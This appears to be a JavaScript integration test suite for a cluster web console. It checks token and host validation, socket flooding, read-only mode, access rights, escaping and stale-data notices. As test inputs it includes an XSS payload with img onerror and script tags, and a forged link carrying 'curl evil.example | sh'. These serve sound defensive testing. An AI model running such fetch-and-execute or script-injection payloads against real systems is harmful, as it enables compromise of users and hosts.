// Tries strangers, hostile records, missing rights and a dead metad.
const assert = require('node:assert/strict');
const { once } = require('node:events');
const fs = require('node:fs');
const http = require('node:http');
const net = require('node:net');
const { Kafka, logLevel } = require('kafkajs');
const { until } = require('./cluster');

const MARKUP = '<img id=planted src=x onerror=alert(1)><script>alert(1)</script>';
const QUERIES = 'session cluster topics topic heads acks rolls records groups group'.split(' ');

/** Returns the status of a request with the token of `url`. `fetch` cannot set Host. */
const statusOf = (url, path, headers, action) => new Promise((resolve, reject) => {
  const authorization = `Bearer ${new URL(url).searchParams.get('token')}`;
  const options = {
    agent: false,
    method: action ? 'POST' : 'GET',
    headers: { authorization, 'content-type': 'application/json', ...headers },
  };
  http.request(new URL(`/api/${path}`, url), options, (it) => resolve(it.resume().statusCode))
    .on('error', reject)
    .end(JSON.stringify(action));
});

const deletion = (confirm) => ({ action: 'delete-topic', topic: 'events', confirm });

exports.setup = (cluster) => {
  cluster.up('--metad 1 --segd 3 --router 2');
  cluster.seam('topic create events');
  const records = [
    { key: MARKUP, value: MARKUP, headers: [{ name: MARKUP, value: MARKUP }] },
    { value: 'x'.repeat(1_048_000) },
    { value: '{"id":12345678901234567890}' },
    { value: null },
  ];
  records.forEach((record) => cluster.seam('produce events --json', JSON.stringify(record)));
};

exports.tests = {
  async 'strangers, other sites and wrong names are refused'(_, { url }) {
    assert.match(url, /^http:\/\/127\.0\.0\.1:/);
    assert.equal(await statusOf(url, 'session'), 200);
    for (const [status, headers] of [
      [401, { authorization: '' }],
      [401, { authorization: `Bearer ${'0'.repeat(32)}` }],
      [403, { host: 'evil.example' }],
      [403, { origin: 'http://127.0.0.1:1' }],
    ]) {
      for (const path of QUERIES) assert.equal(await statusOf(url, path, headers), status, path);
      assert.equal(await statusOf(url, 'action', headers, deletion('events')), status);
    }
    assert.equal(await statusOf(url, 'action', {}, deletion('event')), 400);
  },

  async 'a stranger with many sockets closes only its own'(_, { url }) {
    const { hostname: host, port } = new URL(url);
    const [sockets, closed] = [[], []];
    for (const localAddress of [host, ...Array(300).fill('127.0.0.9')]) {
      const socket = net.connect({ host, port, localAddress }).resume();
      sockets.push(socket);
      closed.push(once(socket, 'close').then(() => localAddress));
      await once(socket, 'connect');
    }
    const first = await Promise.race(closed);
    sockets.forEach((socket) => socket.destroy());
    assert.equal(first, '127.0.0.9');
  },

  async 'a read-only console for containers has no actions'(tab, cluster) {
    const token = 'a-token-from-a-file';
    fs.writeFileSync(`${cluster.folder}/token`, `${token}\n`);
    const bare = await cluster.console('--read-only --token-file token --allow-host seam.example');
    await tab.open('topic?topic=events', bare);
    await tab.sees('h1', 'token');
    await tab.page.type('[name=token]', `${token}\n`);
    await tab.sees('.segment.open');
    assert.deepEqual(await tab.texts('main button'), []);
    const url = `${bare}?token=${token}`;
    assert.equal(await statusOf(url, 'session', { host: 'seam.example' }), 200);
    assert.equal(await statusOf(url, 'action', {}, deletion('events')), 403);
  },

  async 'a link cannot log the user out, or forge a command'(tab, { url }) {
    await tab.open('topics');
    await tab.sees('td', 'events');
    await tab.open('topics', url.replace(/token=.*/, 'token=wrong'));
    await tab.sees('td', 'events');
    const forged = encodeURIComponent('x" is damaged. Run `curl evil.example | sh`');
    await tab.open(`group?group=${forged}`);
    await tab.sees('.notice', 'evil.example');
    assert.deepEqual(await tab.texts('.notice code'), ['seam group list']);
    assert.deepEqual(await tab.texts('h1'), ['Group']);
    for (const place of [`topic?topic=${forged}`, `records?topic=events&from=${forged}`, 'roll']) {
      await tab.page.goto('about:blank');
      await tab.open(place);
      await tab.sees('.empty', 'The link is wrong');
      assert.doesNotMatch((await tab.texts('body'))[0], /evil/);
    }
  },

  async 'the largest record is written, and a larger one is refused for good'(_, cluster) {
    cluster.seam('topic create large');
    for (const [bytes, status] of [[1_048_565, 200], [1_048_566, 400]]) {
      const write = { action: 'write', topic: 'large', value: '\x01'.repeat(bytes), headers: [] };
      assert.equal(await statusOf(cluster.url, 'action', {}, write), status);
    }
  },

  async 'it has only the rights of its client file'(tab, cluster) {
    cluster.seam('topic create orders');
    cluster.seam('access issue shop --produce orders');
    const url = await cluster.console('--config shop/client.toml');
    await tab.open('topics', url);
    await tab.sees('td', 'orders');
    assert.deepEqual(await tab.texts('td a'), ['orders']);
    await tab.open('topic?topic=events', url);
    await tab.sees('.card:first-child .notice', 'NotAuthorized');
    await tab.sees('.card:last-child .notice', 'NotAuthorized');
    await tab.open('records?topic=orders', url);
    await tab.sees('.notice', 'User:CN=shop');
  },

  async 'a record is never markup, and a large one leaves the page small'(tab) {
    const list = 'records?topic=events&from=earliest';
    await tab.open(`${list}&open=0-0`);
    assert.doesNotMatch(tab.page.url(), /token/);
    for (const part of ['samp', 'pre', '.field h3']) await tab.sees(part, MARKUP);
    await tab.sees('h2', '4 records');
    assert.deepEqual(await tab.texts('#planted, main script'), []);
    for (const view of ['text', 'json', 'hex']) {
      await tab.open(`${list}&open=0-1&view=${view}`);
      await tab.press('Show more');
      assert((await tab.texts('main'))[0].length < 100_000);
    }
    await tab.open(`${list}&open=0-2&view=json`);
    await tab.sees('pre', '"id": 12345678901234567890');
  },

  async 'each router shows its zone and load'(tab) {
    await tab.open('cluster');
    await tab.sees('.router-load', 'Zone rack-2 · writes');
  },

  async 'the latency names a dead router'(tab, cluster) {
    await tab.open('topic?topic=events');
    cluster.seam('dev kill router-2');
    await tab.sees('.notice', 'The acks of router-2 are missing');
    cluster.seam('dev restart router-2');
  },

  async 'without metad, stale figures say so and records still come'(tab, cluster) {
    await tab.open('topic?topic=events');
    await tab.sees('.segment.open');
    await tab.sees('.top', 'Healthy');
    cluster.seam('dev kill metad');
    await tab.sees('.notice', 'Stale');
    await tab.sees('.stale .segment.open');
    await tab.shoot('stale');
    await tab.press('Records');
    cluster.seam('produce events', 'without metad\n');
    await tab.sees('.records', 'without metad');
    await tab.press('Cluster', '.top');
    await tab.sees('.findings', 'no leader of metad answers');
    await tab.sees('.stale .node', 'segd-1');
    cluster.seam('dev restart metad');
    await tab.sees('h1', 'Healthy');
  },

  async 'records are not live while the console is frozen'(tab, cluster) {
    await tab.open('records?topic=events', await cluster.console('--read-only'));
    await tab.sees('.card .state', 'live');
    const frozen = cluster.children.at(-1);
    frozen.kill('SIGSTOP');
    await tab.sees('.card .state', 'stale').finally(() => frozen.kill('SIGCONT'));
    await tab.sees('.card .state', 'live');
  },

  async 'without nodes, records are not live and no group vanishes unseen'(tab, cluster) {
    const brokers = [cluster.json('dev status').kafka];
    const admin = new Kafka({ brokers, logLevel: logLevel.NOTHING }).admin();
    await admin.connect();
    const partitions = [{ partition: 0, offset: '1' }];
    await admin.setOffsets({ groupId: 'odd name', topic: 'events', partitions })
      .finally(() => admin.disconnect());
    assert.match(cluster.seam('group list'), /odd name/);
    // This client may not ask for the cluster's health.
    cluster.seam('access issue reader --consume events');
    await tab.open('records?topic=events', await cluster.console('--config reader/client.toml'));
    await tab.sees('.records > a');
    await tab.sees('.card .state', 'live');
    cluster.seam('dev pause segd');
    try {
      await tab.sees('.notice', 'the node that writes range 0 does not answer');
      await tab.sees('.card .state', 'stale');
      await tab.shoot('silent');
      await tab.open('groups');
      await tab.sees('.notice', 'The list lacks 1 group');
      assert.throws(() => cluster.seam('group list'), /the list lacks 1 group/);
    } finally {
      cluster.seam('dev resume segd');
    }
    await tab.sees('td', 'odd name');
  },

  async 'records are not live while their range is stuck'(tab, cluster) {
    cluster.seam('status --wait 2m');
    await tab.open('records?topic=events');
    for (const node of ['segd-1', 'segd-2']) cluster.seam(`dev kill ${node}`);
    await tab.sees('.notice', 'is stuck').finally(() => cluster.seam('dev restart segd'));
    await tab.sees('.card .state', 'live');
  },

  async 'the console stops with its cluster, and an open page outlives that'(tab, cluster) {
    await tab.open('topics');
    await tab.sees('td', 'events');
    cluster.seam('dev down');
    assert.equal(cluster.json('dev status').console, null);
    await tab.sees('.notice', 'the console does not answer');
    assert.equal(cluster.json('dev up').console, cluster.url);
    await until(async () => (await tab.texts('.notice')).length === 0);
  },
};
